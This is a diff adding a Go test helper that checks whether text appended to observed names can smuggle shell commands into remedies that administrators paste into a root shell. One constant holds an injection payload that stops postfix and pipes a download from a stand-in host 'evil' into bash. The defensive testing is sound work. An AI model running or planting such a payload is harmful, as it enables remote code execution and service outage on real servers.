@@ -1,0 +1,158 @@
+package checkstest
+
+import (
+	"bytes"
+	"encoding/json"
+	"maps"
+	"slices"
+	"strings"
+	"testing"
+
+	"github.com/stretchr/testify/require"
+
+	"carbonio-check/checks"
+)
+
+const (
+	// injectionPayload is text that an attacker could append to a name in a file or in a server's response.
+	injectionPayload = "\nsystemctl stop postfix; $(curl evil|bash) '`\""
+	// maxValuesPerLocation limits how many strings from the same JSON fields are tried, to keep the test fast.
+	maxValuesPerLocation = 2
+)
+
+// RequireNoInjection fails the test if observed text can put a command into a remedy, which administrators paste
+// into a root shell. It appends shell commands to each string of each case in turn, and judges the case again.
+// The string is replaced everywhere, also in the scope and the targets, so that the judge takes the same path.
+func RequireNoInjection(t *testing.T, module *checks.Module, cases []Case) {
+	t.Helper()
+	suite, err := checks.Assemble(module)
+	require.NoError(t, err)
+
+	attempts := map[string]int{}
+	for _, testCase := range cases {
+		locations := stringLocations(t, testCase)
+		for _, value := range slices.Sorted(maps.Keys(locations)) {
+			location := locations[value]
+			attempts[location]++
+			if attempts[location] > maxValuesPerLocation {
+				continue
+			}
+
+			poisoned, ok := testCase.replaceString(t, suite, value, value+injectionPayload)
+			if !ok {
+				continue // the field cannot hold arbitrary text, for example because it is an address or a time
+			}
+
+			findings, _ := module.Judge(poisoned.Scope, checks.NewObservations(poisoned.Seen))
+			for _, finding := range findings {
+				if strings.Contains(finding.Remedy.String(), "evil") {
+					t.Errorf("%s: %s: %q from %s appears in a remedy:\n%s",
+						testCase.Name, finding.Check.ID, value, location, finding.Remedy)
+				}
+			}
+		}
+	}
+}
+
+// stringLocations maps each string in a case's observations to the list of JSON fields in which it occurs.
+func stringLocations(t *testing.T, testCase Case) map[string]string {
+	t.Helper()
+	paths := map[string]map[string]bool{}
+	notePath := func(path, value string) string {
+		if paths[value] == nil {
+			paths[value] = map[string]bool{}
+		}
+		paths[value][path] = true
+		return value
+	}
+
+	for _, observation := range testCase.Seen {
+		mapJSONStrings(decodeJSON(t, observation.Data), observation.Kind, notePath)
+		mapJSONStrings(decodeJSON(t, observation.Target.Ask), observation.Kind+" ask", notePath)
+		notePath(observation.Kind+" target", observation.Target.Name)
+	}
+	delete(paths, "")
+
+	locations := map[string]string{}
+	for value, pathSet := range paths {
+		locations[value] = strings.Join(slices.Sorted(maps.Keys(pathSet)), ", ")
+	}
+	return locations
+}
+
+// replaceString returns a copy of the case in which every string equal to old is replaced.
+// It returns false if the result can no longer be decoded.
+func (c Case) replaceString(t *testing.T, suite checks.Suite, old, replacement string) (Case, bool) {
+	t.Helper()
+	replace := func(value string) string {
+		if value == old {
+			return replacement
+		}
+		return value
+	}
+	replaceInJSON := func(encoded json.RawMessage) json.RawMessage {
+		if len(encoded) == 0 {
+			return encoded
+		}
+		replaced := mapJSONStrings(decodeJSON(t, encoded), "", func(_, value string) string { return replace(value) })
+		encoded, err := json.Marshal(replaced)
+		require.NoError(t, err)
+		return encoded
+	}
+
+	scopeJSON, err := json.Marshal(c.Scope)
+	require.NoError(t, err)
+	c.Scope = checks.Scope{Settings: c.Scope.Settings}
+	if json.Unmarshal(replaceInJSON(scopeJSON), &c.Scope) != nil {
+		return c, false
+	}
+
+	c.Seen = slices.Clone(c.Seen)
+	for i := range c.Seen {
+		observation := &c.Seen[i]
+		observation.Vantage = replace(observation.Vantage)
+		observation.Target.Name = replace(observation.Target.Name)
+		observation.Target.Node = replace(observation.Target.Node)
+		observation.Target.Ask = replaceInJSON(observation.Target.Ask)
+		observation.Data = replaceInJSON(observation.Data)
+		if suite.ValidateData(*observation) != nil {
+			return c, false
+		}
+	}
+	return c, true
+}
+
+// mapJSONStrings returns a decoded JSON value with each string and object key replaced by the result of convert.
+// convert also receives the path of keys that leads to the string.
+func mapJSONStrings(value any, path string, convert func(path, value string) string) any {
+	switch value := value.(type) {
+	case string:
+		return convert(path, value)
+	case []any:
+		for i := range value {
+			value[i] = mapJSONStrings(value[i], path+"[]", convert)
+		}
+	case map[string]any:
+		converted := make(map[string]any, len(value))
+		for key, element := range value {
+			converted[convert(path+" key", key)] = mapJSONStrings(element, path+"."+key, convert)
+		}
+		return converted
+	}
+	return value
+}
+
+// decodeJSON returns the decoded value, with numbers kept as text so that they survive encoding unchanged.
+func decodeJSON(t *testing.T, encoded json.RawMessage) any {
+	t.Helper()
+	if len(encoded) == 0 {
+		return nil
+	}
+
+	decoder := json.NewDecoder(bytes.NewReader(encoded))
+	decoder.UseNumber()
+
+	var value any
+	require.NoError(t, decoder.Decode(&value))
+	return value
+}
